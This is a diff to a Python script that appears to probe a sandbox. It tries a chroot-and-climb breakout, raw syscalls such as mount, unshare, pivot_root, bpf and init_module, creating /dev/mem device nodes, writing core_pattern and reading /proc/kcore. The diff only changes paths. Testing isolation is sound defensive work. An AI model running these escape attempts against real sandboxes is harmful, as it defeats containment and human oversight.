@@ -33,9 +33,9 @@ def raw(number: int, *arguments: object) -> object:
 
 def chroot_and_climb() -> str:
     """The classic: chroot below, keep a way out, climb until there is no above."""
-    os.makedirs("/tmp/cell", exist_ok=True)
+    os.makedirs("/dev/shm/cell", exist_ok=True)
     out = os.open("/", os.O_RDONLY)
-    os.chroot("/tmp/cell")
+    os.chroot("/dev/shm/cell")
     os.fchdir(out)
     for _ in range(100):
         os.chdir("..")
@@ -56,12 +56,12 @@ def made(path: str, mode: int, number: int) -> str:
 def main() -> None:
     outside = int(sys.argv[1])
     tries = {
-        "mount": lambda: raw(165, b"none", b"/tmp", b"tmpfs", 0, 0),
+        "mount": lambda: raw(165, b"none", b"/dev/shm", b"tmpfs", 0, 0),
         "fsopen": lambda: raw(430, b"tmpfs", 0),
         "unshare": lambda: raw(272, 0x10000000),
         "clone": lambda: raw(56, 0x10000000 | 17, 0, 0, 0, 0),
         "clone3": lambda: raw(435, 0, 0),
-        "pivot_root": lambda: raw(155, b"/", b"/tmp"),
+        "pivot_root": lambda: raw(155, b"/", b"/dev/shm"),
         "bpf": lambda: raw(321, 0, 0, 0),
         "keyctl": lambda: raw(250, 0, -3, 0),
         "init_module": lambda: raw(175, 0, 0, 0),
@@ -77,7 +77,7 @@ def main() -> None:
         "vsock": lambda: socket.socket(40, socket.SOCK_STREAM),
         "terminal": lambda: fcntl.ioctl(0, 0x5412, b"x"),
         "kernel's memory in /dev": lambda: made("/dev/mem", 0o20600, os.makedev(1, 1)),
-        "kernel's memory": lambda: made("/tmp/mem", 0o20600, os.makedev(1, 1)),
+        "kernel's memory": lambda: made("/dev/shm/mem", 0o20600, os.makedev(1, 1)),
         "a disk made in /dev": lambda: made("/dev/ram", 0o60600, os.makedev(1, 0)),
         "the whole of proc's sys": lambda: opened("/proc/sys/kernel/core_pattern", os.O_WRONLY),
         "kcore": lambda: len(open("/proc/kcore", "rb").read(16)),
